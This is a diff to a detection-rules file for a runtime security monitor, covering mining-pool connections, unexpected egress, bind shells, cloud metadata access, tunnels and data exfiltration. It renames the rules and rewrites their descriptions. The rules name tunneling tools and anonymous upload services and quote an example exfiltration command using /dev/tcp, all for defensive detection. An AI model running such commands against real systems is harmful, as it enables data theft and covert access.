@@ -1,21 +1,21 @@
 # Unexpected network connections and listeners.
 
-# This rule comes first, because "Unexpected outbound connection" matches the same events and would hide it.
-- rule: Connection to a port of mining pools
+# This rule must precede "Unexpected outbound connection", which matches the same events and would shadow it.
+- rule: Connection to a mining pool port
   desc: >
-    A program in a container or outside the system directories connected to a public address on a port that mining pools
-    use. Miners often change their name, but not the port.
-    False positives: game and chat services on the same ports.
-    What to do: check the CPU usage of the process, which is high for miners.
+    A program in a container or outside the system directories connected to a public address on a common mining pool
+    port. Miners often change their name but keep the port.
+    False positives: game and chat services that use the same ports.
+    What to do: check the process for high CPU usage, which is typical of miners.
   condition: >
     (connection_opened or address_changed)
-    and fd.sport in (miner_pool_ports)
+    and fd.sport in (mining_pool_ports)
     and not fd.snet in (private_networks)
     and (in_container or not run_from_system_directory)
-  output: Connection to a port of mining pools | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  output: Connection to a mining pool port | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: ERROR
   tags: [host, container, network, mitre_impact, mitre_command_and_control, T1496, T1571]
-  twins: [Detect outbound connections to common miner pool ports]
+  overlaps: [Detect outbound connections to common miner pool ports]
   examples:
     fires:
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 3333, proc.name: kthreadd2, proc.exepath: /var/tmp/.x/kthreadd2, container.id: host}
@@ -23,23 +23,23 @@
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 443, proc.name: kthreadd2, proc.exepath: /var/tmp/.x/kthreadd2, container.id: host}
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, fd.snet: 10.0.0.7, fd.sport: 3333, proc.name: app, proc.exepath: /srv/app, container.id: host}
 
-# Processes whose connections to public addresses are checked. To use the rule as an allow list, replace the macro with
-# (in_container), or with (succeeded) for all processes.
-- macro: watched_outbound
-  condition: (is_shell or proc.name in (offline_programs) or proc.exepath pmatch (scratch_directories) or is_helper_of_web_server or (run_by_database_server and not proc.name in (database_servers)))
+# Processes whose connections to public addresses are monitored. To use the rule as an allowlist, override this macro
+# with (in_container), or with (succeeded) to cover every process.
+- macro: is_egress_monitored
+  condition: (is_shell or proc.name in (non_network_programs) or proc.exepath pmatch (temp_directories) or is_web_server_helper or (run_by_database_server and not proc.name in (database_servers)))
 
 - rule: Unexpected outbound connection
   desc: >
-    A process that normally does not use the network connected to a public address: a shell, a file tool, a program in a
-    temporary directory, or a child of a web or database server. This can be data exfiltration or a connection to a
-    command server.
-    False positives: scripts that use the network redirection of the shell, and custom agents. Add addresses to
-    expected_outbound_networks, or add an exception. The macro watched_outbound defines which processes
-    are checked.
-    What to do: identify the owner of the address and check the parent process.
+    A shell, file utility, program in a temporary directory, or child of a web or database server connected to a public
+    address. These processes don't normally use the network, so this may be data exfiltration or command-and-control
+    traffic.
+    False positives: custom agents, and scripts that use the shell's network redirection. Add their destinations to
+    expected_outbound_networks, or add an exception. The is_egress_monitored macro defines which processes are
+    monitored.
+    What to do: find out who owns the address, and investigate the parent process.
   condition: >
     (connection_opened or address_changed)
-    and watched_outbound
+    and is_egress_monitored
     and not fd.sip = "0.0.0.0"
     and not fd.snet in (private_networks)
     and not fd.snet in (expected_outbound_networks)
@@ -55,19 +55,19 @@
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.1.2.3, fd.snet: 10.1.2.3, fd.sport: 443, proc.name: bash}
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 443, proc.name: apt, proc.exepath: /usr/bin/apt}
 
-- rule: Interpreter listens on an unusual port
+- rule: Interpreter listening on an unusual port
   desc: >
-    A Python, Perl, Ruby, PHP or Node process or a shell tool accepts connections on an unusual port that other hosts
-    can reach. This is typical of simple remote shells and file servers.
-    False positives: applications with their own port. Append it to expected_interpreter_ports, or add an
+    An interpreter (such as Python, Perl, Ruby, PHP or Node.js), shell, relay tool or program in a temporary directory
+    is listening on an unusual port that other hosts can reach. This is typical of bind shells and ad hoc file servers.
+    False positives: applications that use a custom port. Add the port to expected_interpreter_ports, or add an
     exception.
-    What to do: check the command line and the user. Do not connect to the port.
+    What to do: check the command line and the user. Don't connect to the port.
   condition: >
     evt.type = listen and succeeded and fd.typechar in ('4', '6')
-    and (is_interpreter or is_shell or proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories))
+    and (is_interpreter or is_shell or proc.name in (relay_tools) or proc.exepath pmatch (temp_directories))
     and not fd.sip in ("127.0.0.1", "::1")
     and not fd.sport in (expected_interpreter_ports)
-  output: Interpreter listens on an unusual port | socket=%fd.name port=%fd.sport user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  output: Interpreter listening on an unusual port | socket=%fd.name port=%fd.sport user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: NOTICE
   tags: [host, container, network, mitre_command_and_control, mitre_persistence, T1571, T1059]
   examples:
@@ -81,21 +81,21 @@
 
 - rule: Cloud metadata service contacted by unexpected program
   desc: >
-    A shell, an interpreter, a file transfer tool or a program in a temporary directory connected to the metadata
-    service of the cloud provider, which issues credentials for the instance. Attackers use it directly or through
-    server-side request forgery.
-    False positives: cloud agents written in Python, and start scripts.
-    What to do: check the role of the instance and whether its credentials are used from other addresses.
+    A shell, containerized interpreter, file transfer or relay tool, web server child process or program in a temporary
+    directory connected to the cloud metadata service, which issues the instance's credentials. Attackers query it
+    directly or through server-side request forgery (SSRF).
+    False positives: startup scripts, and cloud agents written in Python.
+    What to do: review the instance's role, and check whether its credentials are being used from other addresses.
   condition: >
     (connection_opened or address_changed)
     and fd.sip in (cloud_metadata_addresses)
-    and (is_shell or proc.name in (file_transfer_tools) or proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories) or run_by_web_server
+    and (is_shell or proc.name in (file_transfer_tools) or proc.name in (relay_tools) or proc.exepath pmatch (temp_directories) or run_by_web_server
          or (in_container and is_interpreter))
     and not run_by_configuration_manager
   output: Cloud metadata service contacted by unexpected program | connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: WARNING
   tags: [host, container, network, mitre_credential_access, mitre_discovery, T1552.005]
-  twins: [Contact EC2 Instance Metadata Service From Container, Contact cloud metadata service from container]
+  overlaps: [Contact EC2 Instance Metadata Service From Container, Contact cloud metadata service from container]
   examples:
     fires:
       - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 169.254.169.254, fd.sport: 80, proc.name: curl, proc.exepath: /usr/bin/curl, container.id: 0123456789ab}
@@ -105,14 +105,14 @@
 
 - rule: Network reconnaissance tool started
   desc: >
-    A scanner, sniffer or spoofing tool was started. Attackers use it to explore the network.
+    A network scanner, sniffer or spoofing tool was started. Attackers use these tools to map the network.
     False positives: network administrators and scheduled scans.
-    What to do: identify the login user and check whether the scan was planned.
-  condition: program_started and proc.name in (network_reconnaissance_tools) and not run_by_administration
+    What to do: identify the login user, and confirm that the scan was planned.
+  condition: program_started and proc.name in (network_reconnaissance_tools) and not run_by_trusted_automation
   output: Network reconnaissance tool started | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: NOTICE
   tags: [host, container, network, process, mitre_discovery, mitre_credential_access, T1046, T1040]
-  twins: [Launch Suspicious Network Tool in Container, Launch Suspicious Network Tool on Host]
+  overlaps: [Launch Suspicious Network Tool in Container, Launch Suspicious Network Tool on Host]
   examples:
     fires:
       - {evt.type: execve, proc.name: nmap, proc.cmdline: nmap -sn 10.0.0.0/24}
@@ -125,15 +125,15 @@
 
 - rule: Raw socket opened by unexpected program
   desc: >
-    A script or a program outside the system directories opened a raw or packet socket on the host. With it, the program
-    can read and forge the packets of other processes, or wait for commands without an open port.
+    A script, or a program outside the system directories, opened a raw or packet socket on the host. This lets it sniff
+    and forge other processes' traffic, or listen for commands without an open port.
     False positives: monitoring scripts that send pings.
-    What to do: copy the program, and list the sockets with ss --raw --packet --processes.
+    What to do: save a copy of the program, and list the sockets with "ss --raw --packet --processes".
   condition: >
     evt.type = socket and succeeded and not in_container
     and (evt.arg.domain contains AF_PACKET or (evt.arg.domain contains AF_INET and evt.arg.type in (raw_socket_types)))
     and (is_interpreter or not run_from_system_directory)
-    and not run_by_administration and not is_container_runtime
+    and not run_by_trusted_automation and not is_container_runtime
   output: Raw socket opened by unexpected program | domain=%evt.arg.domain type=%evt.arg.type protocol=%evt.arg.proto user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
   tags: [host, network, mitre_credential_access, mitre_command_and_control, T1040, T1205.002]
@@ -144,14 +144,14 @@
       - {evt.type: socket, evt.arg.domain: AF_INET, evt.arg.type: '1', proc.name: x, proc.exepath: /tmp/x, container.id: host}
       - {evt.type: socket, evt.arg.domain: AF_PACKET, proc.name: dhclient, proc.exepath: /usr/sbin/dhclient, container.id: host}
 
-- rule: SSH connection of a service account
+- rule: SSH connection from a service account
   desc: >
-    The account of a service connected to the SSH port of a host. Attackers move on with the keys that they have found.
+    A service account connected to an SSH port. Attackers use stolen keys to move laterally.
     False positives: replication, backups and deployments over SSH.
-    What to do: check the logins on the other host, and which key was used.
+    What to do: review the logins on the destination host, and find out which key was used.
   condition: >
     connection_opened and fd.sport = 22 and is_service_account and not user.name in (jenkins, git, gitlab-runner)
-  output: SSH connection of a service account | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  output: SSH connection from a service account | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: NOTICE
   tags: [host, container, network, mitre_lateral_movement, T1021.004]
   examples:
@@ -163,10 +163,10 @@
 
 - rule: SSH agent used by another account
   desc: >
-    A service account, or root without a login, connected to the socket of a forwarded SSH agent. It can log in wherever
-    the owner of the agent can.
-    False positives: deployment tools that pass an agent on.
-    What to do: find the owner of the socket, end the session, and check their logins on other hosts.
+    A service account, or a root process outside a login session, connected to a forwarded SSH agent's socket. It can
+    log in anywhere that the SSH agent's owner can.
+    False positives: deployment tools that share an SSH agent.
+    What to do: identify the socket's owner, end their session, and review their logins on other hosts.
   condition: >
     evt.type = connect and succeeded and fd.typechar = u and fd.name glob '*/ssh-*/agent.*'
     and (is_service_account or (user.uid = 0 and user.loginuid = -1 and not in_container and not proc.aname in (sshd, sshd-session, sudo)))
@@ -180,19 +180,19 @@
     quiet:
       - {evt.type: connect, fd.typechar: u, fd.name: 'ffff1->ffff2 /tmp/ssh-Xa1/agent.812', user.uid: 0, user.loginuid: 0}
 
-- rule: Tunnel into the network opened
+- rule: Network tunnel opened
   desc: >
-    SSH was started with a reverse tunnel, a SOCKS proxy or a tunnel device, a tool for tunnels was started outside of a
-    service, or a program in a temporary directory opened such a device. Others can then reach the network behind the
-    firewall.
+    SSH was started with a reverse tunnel, SOCKS proxy or tunnel device; a tunneling tool was run from a login session,
+    scheduled job or web server; or a program in a temporary directory opened a tunnel device. A tunnel can let
+    outsiders reach the network behind the firewall.
     False positives: administrators and remote support.
-    What to do: find out who owns the other end, and end the process.
+    What to do: find out who owns the remote end, and kill the process.
   condition: >
     ((program_started and proc.name in (ssh, autossh) and proc.args regex '(.* )?-[46ACNTfgnqv]*[RDw] ?[][0-9*a-z.:]*[0-9].*')
-      or (program_started and proc.name in (chisel, frpc, ngrok, gost, gs-netcat, iodine, tmate, cloudflared) and (origin.kind in (login, job) or is_below_web_server))
-      or (file_opened_to_write and fd.name = /dev/net/tun and proc.exepath pmatch (scratch_directories)))
-    and not run_by_administration
-  output: Tunnel into the network opened | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+      or (program_started and proc.name in (chisel, frpc, ngrok, gost, gs-netcat, iodine, tmate, cloudflared) and (origin.kind in (login, job) or has_web_server_ancestor))
+      or (file_opened_for_writing and fd.name = /dev/net/tun and proc.exepath pmatch (temp_directories)))
+    and not run_by_trusted_automation
+  output: Network tunnel opened | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: NOTICE
   tags: [host, container, network, mitre_command_and_control, T1572]
   examples:
@@ -212,16 +212,17 @@
     webhook.site, api.telegram.org
     ]
 
-- rule: Anonymous web service used for a transfer
+- rule: Data transfer via an anonymous web service
   desc: >
-    A transfer or relay tool was given the address of a service at which anybody can leave and fetch data. Attackers put
-    their commands and stolen files there, because firewalls allow these addresses. Only the command line shows the name.
-    False positives: people who share a log, and scripts that notify a chat.
-    What to do: look at what was sent or fetched, and at the parent of the process.
+    A file transfer or relay tool was pointed at a service where anyone can upload and download data. Attackers stage
+    commands and stolen files on these services because firewalls allow them. The rule matches the service's name only
+    in the command line.
+    False positives: users sharing a log, and scripts that send chat notifications.
+    What to do: check what was uploaded or downloaded, and investigate the parent process.
   condition: >
     program_started and (proc.name in (file_transfer_tools) or proc.name in (relay_tools))
     and proc.args icontains anyof (anonymous_services)
-  output: Anonymous web service used for a transfer | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  output: Data transfer via an anonymous web service | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: NOTICE
   tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1567, T1102]
   examples:
@@ -231,19 +232,19 @@
     quiet:
       - {evt.type: execve, proc.name: curl, proc.args: 'https://profile.io/a'}
 
-- rule: Sensitive directory packed into a stream
+- rule: Sensitive directory archived to a pipe or socket
   desc: >
-    In a login, /etc, a home directory or a directory of keys was packed, and the archive was written to a pipe or a
-    connection. Such an archive leaves the host without ever being a file.
-    False positives: backups that another host fetches over SSH.
-    What to do: check the address of the login, and treat the secrets in the directory as known to its owner.
+    In a login session, an archive of /etc, a home directory or a key directory was written to a pipe or socket. The
+    archive can leave the host without ever touching the disk.
+    False positives: backups that another host pulls over SSH.
+    What to do: check the login's source address, and assume that whoever controls it has the secrets in the directory.
   condition: >
     program_started and proc.name in (tar, cpio, zip) and origin.kind = login and proc.stdout.type in (pipe, unix, ipv4, ipv6)
     and ((proc.name = zip and proc.args regex '(-[^ ]+ )*- .*')
          or (proc.name in (tar, cpio) and proc.args regex '(.* )?(-?[a-z]*c[a-z]*|--create)( .*)?' and not proc.args regex '(.* )?(-?[a-z]*f |--file[ =])[^-].*'))
     and (proc.args regex '.* ((/|-C / )(etc|root|home)|/home/[^/ ]+|/etc/ssh|[^ ]*[.](ssh|aws|kube|gnupg)[^ ]*)/?( .*)?' or proc.cwd in (/etc/, /root/.ssh/))
-    and not run_by_administration and not is_backup_or_audit
-  output: Sensitive directory packed into a stream | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+    and not run_by_trusted_automation and not is_backup_or_audit
+  output: Sensitive directory archived to a pipe or socket | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: NOTICE
   tags: [host, network, mitre_exfiltration, mitre_collection, T1048, T1560.001]
   examples:
@@ -254,17 +255,17 @@
     quiet:
       - {evt.type: execve, proc.name: tar, proc.args: czf /srv/etc.tgz /etc, origin.kind: login, proc.stdout.type: pipe}
 
-- rule: File sent through a redirection
+- rule: File contents redirected to a network connection
   desc: >
-    A tool that reads files was started with a connection as its output, as in "cat FILE >/dev/tcp/HOST/PORT". Data
-    leaves the host in this way without any transfer tool.
-    False positives: scripts that send a file to a printer or to a collector of metrics.
-    What to do: note the remote address, and find the file in the command line.
+    A file utility was started with a network connection as its stdout, as in "cat FILE >/dev/tcp/HOST/PORT". This
+    exfiltrates data without a file transfer tool.
+    False positives: scripts that send a file to a printer or metrics collector.
+    What to do: note the remote address, and check the command line to see which file was sent.
   condition: >
     program_started and proc.stdout.type in (ipv4, ipv6) and proc.name in (cat, dd, tar, gzip, xz, zstd, base64, head, tail)
     and ((proc.args != '' and not proc.args contains /dev/null) or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
-    and not is_started_by_socket and not run_by_administration and not is_backup_or_audit
-  output: File sent through a redirection | connection=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+    and not is_socket_activated and not run_by_trusted_automation and not is_backup_or_audit
+  output: File contents redirected to a network connection | connection=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
   tags: [host, container, network, mitre_exfiltration, T1048.003]
   examples:
